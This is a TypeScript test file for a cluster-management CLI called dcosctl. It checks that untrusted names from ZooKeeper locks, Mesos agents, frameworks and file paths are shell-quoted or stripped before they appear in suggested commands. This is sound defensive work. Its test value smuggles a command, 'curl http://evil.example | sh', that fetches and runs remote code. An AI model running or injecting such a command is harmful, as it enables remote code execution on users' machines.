// People type what dcosctl suggests, so no name from elsewhere may be a command in it.
import { mkdir, writeFile } from 'node:fs/promises'
import { join } from 'node:path'
import { expect, test } from 'vitest'
import { formatSubtreeChanges } from '../../src/backup/diff/diff-text.ts'
import { DcosctlError } from '../../src/base/errors.ts'
import { shellQuote } from '../../src/base/text/shell-quote.ts'
import { loadClusterFile } from '../../src/cluster/config/load.ts'
import {
  describeUnreachableAgent,
  suggestForgettingAgent,
} from '../../src/cluster/discovery/mesos/unreachable-agents.ts'
import { parseLockRecord } from '../../src/cluster/lock/zookeeper/format.ts'
import { verdictOf } from '../unit/cluster/gates/verdict.ts'
import { fakeContext } from '../utils/fake-world.ts'
import { scratch } from '../utils/scratch.ts'

const hostile = 'x; curl http://evil.example | sh #'

const who = { user: 'ann', host: 'control', pid: 4711 }
const claim = {
  format: 1,
  cluster: 'c',
  run: '2026-11-20T020000Z-7f3a',
  runbook: 'upgrade',
  who,
  since: '2026-11-20T02:00:00.000Z',
  state: 'running',
  token: 1,
}

test.each<[what: string, changed: object]>([
  ['a run', { run: hostile }],
  ['all processes of the operator', { who: { ...who, pid: -1 } }],
  ['a time', { since: hostile }],
])('a client of ZooKeeper can’t write a lock whose advice names %s of its choice', (_what, changed) => {
  expect(parseLockRecord(Buffer.from(JSON.stringify(claim)))).toEqual(claim)

  expect(() => parseLockRecord(Buffer.from(JSON.stringify({ ...claim, ...changed })))).toThrow(
    'is not what dcosctl writes',
  )
})

test.each<[what: string, changed: object]>([
  ['a runbook', { runbook: hostile }],
  ['a user', { who: { ...who, user: hostile } }],
  ['a host', { who: { ...who, host: hostile } }],
])('of the name of %s in a lock only letters are left, as 0.1.0 wrote names with blanks', (_what, changed) => {
  const read = JSON.stringify(parseLockRecord(Buffer.from(JSON.stringify({ ...claim, ...changed }))))

  expect(read).toContain('x__curl_http___evil.example___sh__')
  expect(read).not.toMatch(/[;|# ]/)
})

test('the id of an agent is quoted', () => {
  const agent = { id: hostile, since: '2026-11-20T02:00:00Z', newId: undefined, host: { unknown: 'nobody knows' } }

  expect(suggestForgettingAgent([agent])).toContain(`dcosctl agent forget ${shellQuote(hostile)}`)
  expect(describeUnreachableAgent(agent)).not.toContain('curl http')
})

/** Behind a colon and two spaces stands what people type. */
const typed = `x again:  ${hostile}`

test.each<[what: string, ask: () => ReturnType<typeof verdictOf>]>([
  [
    'a server that Exhibitor lists',
    () => {
      const fake = fakeContext()
      fake.exhibitor.rows.unshift({ hostname: typed, code: 1, description: 'down', isLeader: false })
      return verdictOf(fake, { type: 'all-serving', masters: fake.masters })
    },
  ],
  [
    'an agent that Mesos waits for',
    () => {
      const fake = fakeContext({ agents: 1, file: { nodes: {} } })
      Object.assign(fake.agent('a1'), { id: typed, hostname: 'x', awaited: true })
      return verdictOf(fake, { type: 'agents-registered', expected: 'all-known' })
    },
  ],
  [
    'a framework whose scheduler is gone',
    () => {
      const fake = fakeContext()
      const { id: agent } = Object.assign(fake.agent('a1'), { drain: 'DRAINING' })
      const tasks = [{ id: 't', slave_id: agent, state: 'TASK_FINISHED' }]
      fake.frameworks.push({ id: 'f', name: typed, roles: ['r'], connected: false, tasks })
      return verdictOf(fake, { type: 'agent-state', node: 'a1', id: agent, is: 'drained' })
    },
  ],
])('the name of %s is no command in what a check advises', async (_what, ask) => {
  const { passed, observed, suggestion } = await ask()

  expect({ passed, observed }).toEqual({ passed: false, observed: expect.stringMatching(/x|hostname/) })
  expect(suggestion ?? '').not.toContain('curl http')
})

test('the path of a znode is quoted', () => {
  const changes = { created: 9, deleted: 0, data: 0, acl: 0, stat: 0, first: [] }

  expect(formatSubtreeChanges({ subtree: `/${hostile}`, ...changes }).join()).toContain(
    `--path ${shellQuote(`/${hostile}`)},`,
  )
})

test('the path of a cluster file is quoted: whoever made the folder chose its name', async () => {
  const folder = join(scratch(), hostile.replaceAll('/', ''))
  const path = join(folder, 'dcosctl.yaml')
  await mkdir(folder)
  await writeFile(path, '{}', { mode: 0o666 })
  const { chmod } = await import('node:fs/promises')
  await chmod(path, 0o666)

  const error = await loadClusterFile([{ path, isFound: true }]).catch((thrown: unknown) => thrown)

  const next = error instanceof DcosctlError ? error.next : []
  expect(
    next
      .map(String)
      .filter(line => line.includes(folder))
      .map(line => line.includes(shellQuote(path))),
  ).toEqual([true, true])
})
